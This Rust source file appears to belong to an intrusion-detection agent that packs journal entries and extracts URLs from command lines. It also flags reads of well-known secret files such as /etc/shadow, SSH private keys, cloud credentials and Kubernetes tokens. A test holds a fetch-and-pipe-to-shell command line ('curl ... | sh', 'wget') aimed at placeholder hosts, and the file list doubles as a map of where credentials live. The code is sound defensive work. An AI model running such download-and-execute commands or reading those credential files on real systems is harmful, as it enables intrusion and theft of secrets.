//! What agents and aggregators both know about the entries of a journal: their origin, their limits,
//! and what a path or a command line says about an intrusion.

use std::io::{Read as _, Write as _};

use base64::prelude::{BASE64_STANDARD, Engine as _};
use flate2::Compression;
use flate2::read::DeflateDecoder;
use flate2::write::DeflateEncoder;
use prost::Message as _;
use tiercel_alert::{Alert, FieldValue, Priority, Timestamp};

use crate::v1::{Activity, JournalEntry, OriginFields};

/// Limit for the entries of one [`Activity`], encoded.
pub const ACTIVITY_BYTES_MAX: usize = 32 << 10;

/// Limit for the number of entries in one `Activity`.
pub const ACTIVITY_ENTRIES_MAX: usize = 400;

/// Limit for each text of an entry, so that any entry fits into an activity.
pub const TEXT_BYTES_MAX: usize = 4 << 10;

/// Limit for an encoded [`AgentResponse`](crate::v1::AgentResponse).
pub const RESPONSE_BYTES_MAX: usize = 64 << 10;

/// Limit for the encoded answer in such a response. The rest is for the ID and the framing.
pub const ANSWER_BYTES_MAX: usize = RESPONSE_BYTES_MAX - 64;

/// The output field in which the history keeps the entries of an activity; see [`pack`].
pub const ENTRIES_FIELD: &str = "activity.entries";

/// The directories in which packages install programs. `update-motd.d` is included because each
/// login runs the scripts in it.
const SYSTEM_DIRECTORIES: [&str; 10] = [
    "/bin/",
    "/etc/update-motd.d/",
    "/lib/",
    "/lib64/",
    "/sbin/",
    "/usr/bin/",
    "/usr/lib/",
    "/usr/lib64/",
    "/usr/libexec/",
    "/usr/sbin/",
];

const URL_SCHEMES: [&str; 4] = ["http", "https", "ftp", "tftp"];

impl OriginFields {
    /// Returns the fields that decide the origin of an alert.
    pub fn of(alert: &Alert) -> Self {
        let fields = alert.origin_fields().into_iter();
        Self {
            fields: fields
                .map(|(name, value)| (name.to_owned(), value.to_owned()))
                .collect(),
        }
    }

    /// Returns an alert that has nothing but this origin. It stands for the origin where code expects
    /// an alert: to find the incident, to test a scope, and in the history.
    pub fn to_alert(&self, hostname: &str) -> Alert {
        let fields = self.fields.iter();
        Alert {
            time: Timestamp(0),
            rule: "activity".into(),
            priority: Priority::Debug,
            source: "syscall".into(),
            hostname: hostname.into(),
            output: "".into(),
            // The map is sorted by name, as the fields of an alert must be.
            fields: fields
                .map(|(name, value)| {
                    (
                        name.as_str().into(),
                        FieldValue::Text(value.as_str().into()),
                    )
                })
                .collect(),
            tags: [].into(),
            processes: Vec::new(),
        }
    }
}

impl JournalEntry {
    /// Returns the texts that a search looks at.
    pub fn texts(&self) -> [&str; 7] {
        [
            &self.command_line,
            &self.exe_path,
            &self.exe_sha256,
            &self.script,
            &self.script_sha256,
            &self.target,
            &self.resolution,
        ]
    }

    /// Cuts each text after this many bytes.
    pub fn shorten(&mut self, bytes_max: usize) {
        for text in [
            &mut self.user,
            &mut self.command_line,
            &mut self.exe_path,
            &mut self.exe_sha256,
            &mut self.script,
            &mut self.script_sha256,
            &mut self.target,
            &mut self.resolution,
        ] {
            shorten(text, bytes_max);
        }
    }

    /// Returns the path and the hash of the executable and of the script, as far as they are hashed.
    pub fn hashed_files(&self) -> impl Iterator<Item = (&str, &str)> {
        [
            (&*self.exe_path, &*self.exe_sha256),
            (&*self.script, &*self.script_sha256),
        ]
        .into_iter()
        .filter(|(_, sha256)| is_sha256(sha256))
    }
}

/// Compresses entries and encodes them in Base64, so that the history can keep them as the text of
/// an output field.
pub fn pack(entries: Vec<JournalEntry>) -> String {
    let activity = Activity {
        entries,
        ..Activity::default()
    };
    let mut encoder = DeflateEncoder::new(Vec::new(), Compression::fast());
    let written = encoder.write_all(&activity.encode_to_vec());
    let compressed = written.and_then(|()| encoder.finish());
    BASE64_STANDARD.encode(compressed.expect("a vector accepts all bytes"))
}

/// Reverses [`pack`]. Any other text has no entries.
pub fn unpack(text: &str) -> Vec<JournalEntry> {
    let compressed = BASE64_STANDARD.decode(text).unwrap_or_default();
    let mut encoded = Vec::new();
    let read = DeflateDecoder::new(&*compressed).read_to_end(&mut encoded);

    let activity = read.ok().and_then(|_| Activity::decode(&*encoded).ok());
    activity.unwrap_or_default().entries
}

/// Cuts a text after this many bytes, and marks the cut.
pub fn shorten(text: &mut String, bytes_max: usize) {
    if text.len() > bytes_max {
        text.truncate(text.floor_char_boundary(bytes_max));
        text.push('…');
    }
}

/// Returns whether a text is a SHA-256 in hexadecimal digits.
pub fn is_sha256(text: &str) -> bool {
    text.len() == 64 && text.bytes().all(|byte| byte.is_ascii_hexdigit())
}

/// Returns whether a program is in a directory in which packages install programs. The hash of such
/// a program is unlikely to identify an intrusion. Root can put any file there, so the result is
/// only a hint, and does not prove that the program is harmless.
pub fn is_system_program(path: &str) -> bool {
    SYSTEM_DIRECTORIES
        .iter()
        .any(|directory| path.starts_with(directory))
}

/// Returns the URLs in a command line.
pub fn urls(command_line: &str) -> impl Iterator<Item = &str> {
    let words = command_line.split(|it: char| it.is_whitespace() || "'\"`;|<>()".contains(it));
    words.filter_map(|word| {
        let separator = word.find("://")?;

        // The scheme may follow the name of an option, as in `--url=http://`.
        let before = word[..separator].trim_end_matches(|it: char| it.is_ascii_alphabetic());
        let has_host = word.len() > separator + "://".len();
        let is_known = URL_SCHEMES.contains(&&word[before.len()..separator]);
        (is_known && has_host).then(|| word[before.len()..].trim_end_matches('&'))
    })
}

/// Returns whether a file is a well-known place of passwords, private keys or tokens. The agent calls
/// this for each captured open, so it looks at the name of the file first.
pub fn is_secret_file(path: &str) -> bool {
    let Some((directory, name)) = path.rsplit_once('/') else {
        return false;
    };

    match name {
        "shadow" | "shadow-" | "gshadow" | "gshadow-" | "krb5.keytab" => directory == "/etc",
        ".env" | ".git-credentials" | ".my.cnf" | ".netrc" | ".npmrc" | ".pgpass" | ".pypirc"
        | ".vault-token" | "wp-config.php" => true,
        "credentials" => directory.ends_with("/.aws"),
        "config" => directory.ends_with("/.kube"),
        "config.json" => directory.ends_with("/.docker"),
        "credentials.db" | "application_default_credentials.json" => directory.ends_with("/gcloud"),
        "admin.conf" | "kubelet.conf" | "super-admin.conf" => directory == "/etc/kubernetes",
        "token" => directory.contains("/serviceaccount"),
        _ if name.starts_with("id_") => directory.ends_with("/.ssh") && !name.ends_with(".pub"),
        _ if name.starts_with("ssh_host_") => name.ends_with("_key"),
        _ => name.ends_with(".key") && !directory.starts_with("/usr/"),
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn urls_end_where_the_shell_ends_them() {
        let command = "sh -c curl --url=http://a.test/x?y=1&z|sh; wget 'https://b.test/j' é://x http:// \
                       file:///etc (ftp://c.test/f)&";
        assert_eq!(
            Vec::from_iter(urls(command)),
            [
                "http://a.test/x?y=1&z",
                "https://b.test/j",
                "ftp://c.test/f"
            ]
        );
    }

    #[test]
    fn private_keys_are_secrets_and_public_ones_are_not() {
        for path in [
            "/etc/shadow",
            "/home/ann/.ssh/id_ed25519",
            "/etc/ssh/ssh_host_rsa_key",
            "/root/.aws/credentials",
            "/run/secrets/kubernetes.io/serviceaccount/..2026_12_30/token",
            "/etc/ssl/private/shop.key",
        ] {
            assert!(is_secret_file(path), "{path}");
        }
        for path in [
            "/home/ann/.ssh/id_ed25519.pub",
            "/etc/ssh/ssh_host_rsa_key.pub",
            "/home/ann/.ssh/config",
            "/usr/share/dns/root.key",
            "shadow",
        ] {
            assert!(!is_secret_file(path), "{path}");
        }
    }

    #[test]
    fn origin_fields_give_the_origin_of_their_alert() {
        let pod = r#""k8s.ns.name": "shop", "k8s.pod.name": "cart-0", "container.name": "cart""#;
        for fields in [
            r#""origin.kind": "login", "origin.user": "ann", "origin.address": "192.0.2.7""#,
            r#""origin.kind": "service", "origin.name": "cron.service", "origin.entry": "x""#,
            pod,
            r#""k8smeta.ns.name": "shop", "k8smeta.pod.name": "cart-0""#,
            r#""container.name": "db", "container.id": "0123456789ab""#,
            r#""container.name": "happy_turing", "container.image.repository": "redis""#,
            r#""container.name": "host", "container.id": "host""#,
            "",
        ] {
            let json = format!(
                r#"{{"rule": "r", "priority": "Warning", "hostname": "web-1", "source": "syscall",
                    "output": "", "time": "2026-11-23T10:33:53Z", "output_fields": {{{fields}}}}}"#
            );
            let alert = Alert::from_falco_json(&json).unwrap();
            let substitute = OriginFields::of(&alert).to_alert("web-1");

            let origin = |alert: &Alert| alert.identity("agent", "web-1").origin;
            assert_eq!(origin(&substitute), origin(&alert), "{fields}");
            assert_eq!(OriginFields::of(&substitute), OriginFields::of(&alert));
        }
    }
}
